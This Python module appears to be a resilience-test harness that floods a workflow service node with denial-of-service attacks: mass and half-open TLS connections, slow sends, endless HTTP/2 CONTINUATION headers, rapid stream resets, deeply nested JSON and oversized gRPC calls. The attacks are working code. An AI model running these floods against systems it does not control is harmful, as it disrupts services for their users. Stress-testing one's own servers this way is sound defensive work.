"""The attacks. `python -m flood.attacks NAME ADDRESS AUTHORITY TOKEN` runs one, at the lowest priority.

It prints what it did, and fails if it could not complete the attack.
"""

import asyncio
import collections
import concurrent.futures
import contextlib
import os
import resource
import socket
import ssl
import struct
import sys
import time

CONNECTIONS = 20_000
# Connections with full handshakes, which cost the attacker as much as the node. More than a port's limit.
HANDSHAKES = 10_000
BUSY_CONNECTIONS = 1_000
RESETS = 100_000
LARGE_CALLS = 200
# The number of connections being opened concurrently.
AT_ONCE = 64
# How long all connections stay open after the last one was opened.
HOLD_SECONDS = 5
TIMEOUT_SECONDS = 60
HEADERS, RST_STREAM, SETTINGS, PING, CONTINUATION = 1, 3, 4, 6, 9
END_HEADERS, CANCEL = 4, 8
FRAME_BYTES = 16_384
# From HPACK's static table: POST, https and the path /; and `accept-encoding: gzip, deflate` in one byte.
REQUEST, FIELD = b"\x83\x87\x84", b"\x90"


def frame(kind, flags, stream, payload):
    return struct.pack(">I", len(payload))[1:] + struct.pack(">BBI", kind, flags, stream) + payload


PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(SETTINGS, 0, 0, b"")


class Target:
    def __init__(self, address, authority, token):
        self.address, self.authority, self.token = address, authority, token
        self.tls = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
        self.tls.check_hostname, self.tls.verify_mode = False, ssl.CERT_NONE

    def connect(self, tls=False):
        connection = socket.create_connection(self.address.split(":"), TIMEOUT_SECONDS)
        return self.tls.wrap_socket(connection) if tls else connection

    def many(self, says, later=b"", tls=False, count=CONNECTIONS):
        """Keeps as many of the connections open as this process may. Each then sends a byte of `later` a second."""
        kept = collections.deque(maxlen=resource.getrlimit(resource.RLIMIT_NOFILE)[0] - 2 * AT_ONCE)

        def one(_):
            connection = self.connect(tls)
            connection.setblocking(False)
            say(connection, says)
            kept.append(connection)

        begun = time.monotonic()
        with concurrent.futures.ThreadPoolExecutor(AT_ONCE) as threads:
            list(threads.map(one, range(count)))
        took = time.monotonic() - begun
        for second in range(HOLD_SECONDS):
            for connection in kept if later else ():
                say(connection, later[second : second + 1])
            time.sleep(1)
        return f"{count} connections in {took:.0f} s"

    async def calls(self, metadata=(), **fields):
        from harness import wire
        from harness.wire import grpc

        credentials = grpc.ssl_channel_credentials(open(self.authority, "rb").read())
        path, request, _ = wire.METHODS.by_name["StartWorkflowExecution"]
        fields |= {"namespace": "default", "workflow_type": {"name": "T"}, "task_queue": {"name": "large"}}
        metadata = (("authorization", f"Bearer {self.token}"), *metadata)
        messages = [request(workflow_id=os.urandom(8).hex(), **fields).SerializeToString() for _ in range(LARGE_CALLS)]
        async with grpc.aio.secure_channel(self.address, credentials) as channel:
            calls = [channel.unary_unary(path)(it, metadata=metadata, timeout=100) for it in messages]
            return answers([(await it.code()).name for it in calls], "OK", "RESOURCE_EXHAUSTED")


def say(connection, what):
    """Sends as much as the node reads, unless it has closed the connection."""
    with contextlib.suppress(OSError):
        connection.send(what)


def answers(found, *expected):
    shown = ", ".join(f"{count} {answer}" for answer, count in collections.Counter(found).most_common())
    if expected[0] not in found or set(found) - set(expected):
        sys.exit(f"answers: {shown}")
    return shown


def client_hello(target):
    said = ssl.MemoryBIO()
    with contextlib.suppress(ssl.SSLWantReadError):
        target.tls.wrap_bio(ssl.MemoryBIO(), said).do_handshake()
    return said.read()


def silent(target):
    return target.many(b"")


def garbage(target):
    return target.many(b"\x16" + os.urandom(500))


def half_open(target):
    """Each costs the node a key exchange and a signature, and the attacker nothing."""
    return target.many(client_hello(target))


def slow(target):
    hello = client_hello(target)
    return target.many(hello[:10], later=hello[10:])


def idle(target):
    """Each connection sends everything that a client sends before its first call."""
    return target.many(PREFACE, tls=True, count=HANDSHAKES)


def endless_header(target):
    """Each byte decodes to a header field that the node must buffer."""
    begun = frame(HEADERS, 0, 1, REQUEST + FIELD * 8_000)
    return target.many(PREFACE + begun + frame(CONTINUATION, 0, 1, FIELD * FRAME_BYTES), tls=True, count=HANDSHAKES)


def resets(target):
    """Counts the streams after which the node has answered a ping. If it closes the connection, they are sent again."""
    at_once, ping = 100, frame(PING, 0, 0, b"sentinel")
    arrived = connections = 0
    while arrived < RESETS:
        if (connections := connections + 1) > RESETS // at_once:
            sys.exit(f"only {arrived} resets have arrived")
        with contextlib.suppress(ConnectionError, ssl.SSLError, EOFError), target.connect(tls=True) as connection:
            connection.sendall(PREFACE)
            for first in range(1, 2 * (RESETS - arrived), 2 * at_once):
                streams = range(first, first + 2 * at_once, 2)
                cancel = struct.pack(">I", CANCEL)
                said = (frame(HEADERS, END_HEADERS, it, REQUEST) + frame(RST_STREAM, 0, it, cancel) for it in streams)
                connection.sendall(b"".join(said) + ping)
                received = b""
                while b"sentinel" not in received:
                    if not (more := connection.recv(65_536)):
                        raise EOFError
                    received += more
                arrived += at_once
    return f"{arrived} resets on {connections} connections"


def unfinished_calls(target):
    """Health checks without a message. After the first, HPACK's dynamic table makes each 13 bytes long."""
    first = b"\x83\x87\x44\x1c/grpc.health.v1.Health/Check\x5f\x10application/grpc"
    calls = (frame(HEADERS, END_HEADERS, it, first if it == 1 else b"\x83\x87\xbf\xbe") for it in range(1, 1_200, 2))
    return target.many(PREFACE + b"".join(calls), tls=True, count=BUSY_CONNECTIONS)


def unread_documents(target):
    return target.many(b"GET /swagger.json HTTP/1.1\r\nhost: localhost\r\n\r\n" * 20, tls=True, count=BUSY_CONNECTIONS)


def deep_json(target):
    body = b'{"input":' + b"[" * 1_000_000
    head = f"POST /api/v1/namespaces/default/workflows/w HTTP/1.1\r\nhost: localhost\r\ncontent-length: {len(body)}\r\n"

    def status(_):
        with target.connect(tls=True) as connection:
            connection.sendall(f"{head}authorization: Bearer {target.token}\r\n\r\n".encode() + body)
            return connection.recv(100).split()[1].decode()

    with concurrent.futures.ThreadPoolExecutor(AT_ONCE) as threads:
        return answers(list(threads.map(status, range(LARGE_CALLS))), "400")


def large_metadata(target):
    return asyncio.run(target.calls([("baggage", "x" * 2_000_000)]))


def large_calls(target):
    return asyncio.run(target.calls(input={"payloads": [{"data": os.urandom(2_000_000)}]}))


if __name__ == "__main__":
    os.sched_setscheduler(0, os.SCHED_IDLE, os.sched_param(0))
    resource.setrlimit(resource.RLIMIT_NOFILE, [resource.getrlimit(resource.RLIMIT_NOFILE)[1]] * 2)
    print(globals()[sys.argv[1]](Target(*sys.argv[2:])))
